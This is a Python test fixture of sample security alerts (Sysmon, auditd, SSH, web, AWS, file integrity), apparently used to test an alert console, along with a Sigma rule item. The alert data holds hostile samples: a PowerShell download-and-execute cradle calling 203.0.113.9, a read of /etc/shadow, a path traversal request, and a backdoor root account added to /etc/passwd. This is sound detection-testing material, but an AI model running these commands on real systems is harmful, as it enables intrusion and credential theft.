"""Alerts of each kind that the console shows in its own way, and the API's item of a Sigma rule."""

from __future__ import annotations

from typing import Any

SHA256 = "908b64b1971a979c7e3e8ce4621945cba84854cb98d76367b791a6e22b5f6d53"
UUID = "3b6ab547-8ec2-4991-b9d2-2b06702a48d7"
SIGMA_RULE = {
    "id": 300007,
    "uuid": UUID,
    "explanation": "Detects a PowerShell process whose command line downloads a script and runs it from memory. "
    "Attackers use this to load tools without a file on the disk.",
    "false_positives": ["Installers of package managers", "Scripts of administrators"],
}


def make_alert(level: int, description: str, host: str = "web-7", **members: Any) -> dict[str, Any]:
    """Return an alert of one host with these further members."""
    rule = {"level": level, "id": str(200100 + level), "description": description, **members.pop("rule", {})}
    agent = {"id": "004", "name": host, "ip": "192.0.2.7"}
    head = {"node": "node02", "timestamp": "2026-12-17T08:15:30.123+0000", "rule": rule, "agent": agent}
    return {**head, "id": "1797495330.12", "location": "/var/log/syslog", **members}


_TITLE = "PowerShell downloads and runs a script"
_POWERSHELL = r"C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe"
SYSMON = make_alert(
    12,
    _TITLE,
    "desk-12",
    rule={
        "id": "300007",
        "mitre": {"id": ["T1059.001"], "technique": ["PowerShell"]},
        "sigma": [
            {"id": "300007", "level": 12, "description": _TITLE, "uuid": UUID, "author": "A. Author"},
            {"id": "300002", "level": 5, "description": "Hidden window", "uuid": UUID[::-1]},
        ],
    },
    location="EventChannel",
    full_log='{"win": {}}',
    data={
        "win": {
            "system": {
                "eventID": "1",
                "channel": "Microsoft-Windows-Sysmon/Operational",
                "computer": "DESK-12.corp",
            },
            "eventdata": {
                **{f"other{number}": "x" for number in range(17)},
                "image": _POWERSHELL,
                "commandLine": f'"{_POWERSHELL}" -nop -w hidden -c "IEX (New-Object Net.WebClient)'
                ".DownloadString('http://203.0.113.9/a.ps1')\" 2>&1",
                "currentDirectory": "C:\\Users\\ana\\Documents\\",
                "user": r"CORP\ana",
                "integrityLevel": "Medium",
                "hashes": f"MD5={'a' * 32},SHA256={SHA256.upper()},IMPHASH={'b' * 32}",
                "parentCommandLine": r'"C:\Program Files\Microsoft Office\WINWORD.EXE" /n invoice.docm',
            },
        }
    },
)
AUDIT = make_alert(
    8,
    "A shell reads the password hashes",
    full_log="type=SYSCALL msg=audit(1.0:7): ...",
    data={
        "srcuser": "ana",
        "audit": {"exe": "/usr/bin/cat", "cwd": "/tmp", "auid": "1000", "success": "yes"}
        | {"execve": {"argc": "2", "a0": "cat", "a1": "/etc/shadow"}},
    },
)
LOGIN = make_alert(
    10,
    "sshd: a login after many failures",
    full_log="Dec 17 08:15:30 gate sshd[7]: Accepted password for root from 203.0.113.9 port 40022 ssh2",
    predecoder={"program_name": "sshd", "hostname": "gate"},
    data={"srcip": "203.0.113.9", "dstuser": "root"},
)
WEB = make_alert(
    6,
    "Web access: path traversal",
    full_log='203.0.113.9 - - [17/Dec/2026:08:15:30 +0000] "GET /../../etc/passwd HTTP/1.1" 404 0 "-" "curl/8.14.1"',
    data={
        "srcip": "203.0.113.9",
        "protocol": "GET",
        "url": "/../../etc/passwd",
        "id": "404",
        "user_agent": "curl/8",
    },
)
CLOUD = make_alert(
    9,
    "AWS: an access key was created",
    location="Wazuh-AWS",
    data={
        "aws": {"eventName": "CreateAccessKey", "eventSource": "iam.amazonaws.com", "awsRegion": "us-east-1"}
        | {
            "sourceIPAddress": "2001:db8::7",
            "userIdentity": {"userName": "deploy", "accountId": "111122223333"},
        }
        | {"requestParameters": {"userName": "admin"}}
    },
)
FILE = make_alert(
    7,
    "A file was changed",
    location="syscheck",
    full_log="File '/etc/passwd' modified",
    syscheck={"path": "/etc/passwd", "event": "modified", "size_before": "1210", "size_after": "1241"}
    | {"sha256_after": SHA256, "audit": {"login_user": {"name": "ana"}, "process": {"name": "/usr/bin/vi"}}}
    | {
        "diff": "18c18,19\n< games:x:5:60::/:/bin/false\n---\n> games:x:5:60::/:/bin/sh\n> toor:x:0:0::/root:/bin/sh\n"
    },
)
ALL = (SYSMON, AUDIT, LOGIN, WEB, CLOUD, FILE)
